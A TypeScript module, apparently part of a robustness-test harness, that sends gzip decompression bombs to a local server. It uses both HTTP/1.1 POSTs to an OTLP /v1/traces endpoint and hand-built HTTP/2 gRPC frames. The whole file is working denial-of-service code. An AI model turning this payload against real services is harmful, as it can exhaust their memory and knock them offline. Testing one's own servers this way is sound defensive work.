import { gzipSync } from 'node:zlib';
import { type Attack, closed, keepUp, open } from '../attack.ts';
import {
  endHeaders,
  endStream,
  frame,
  frameTypes,
  greeting,
  grpcHeaders,
  grpcPaths,
  requestHeaders,
} from '../http2-bytes.ts';

/** Each of them is a thousand times as large after decompression. */
const small = gzipSync(Buffer.alloc(3 << 20));
const large = gzipSync(Buffer.alloc(60 << 20));

/** Small requests that become very large when they are decompressed. */
export const bombs: Attack = (port, signal) =>
  keepUp(signal, { tasks: 4, pauseMs: 200 }, async (number) => {
    const bomb = number % 4 < 2 ? small : large;
    const socket = open(port, signal);
    if (number % 2 === 0) {
      const headers = `content-type: application/json\r\ncontent-encoding: gzip\r\ncontent-length: ${bomb.length}`;
      socket.write(`POST /v1/traces HTTP/1.1\r\nhost: localhost\r\n${headers}\r\n\r\n`);
      socket.write(bomb);
    } else {
      socket.write(greeting);
      const prefix = Buffer.alloc(5);
      prefix[0] = 1;
      prefix.writeUInt32BE(bomb.length, 1);
      const message = Buffer.concat([prefix, bomb]);
      for (const [i, path] of grpcPaths.entries()) {
        const headers = requestHeaders(path, { ...grpcHeaders, 'grpc-encoding': 'gzip' });
        const stream = 2 * i + 1;
        socket.write(frame(frameTypes.headers, stream, headers, endHeaders));
        for (let at = 0; at < message.length; at += 16_384) {
          const part = message.subarray(at, at + 16_384);
          socket.write(frame(frameTypes.data, stream, part, at + 16_384 >= message.length ? endStream : 0));
        }
      }
    }
    await closed(socket, signal, 2000);
  });
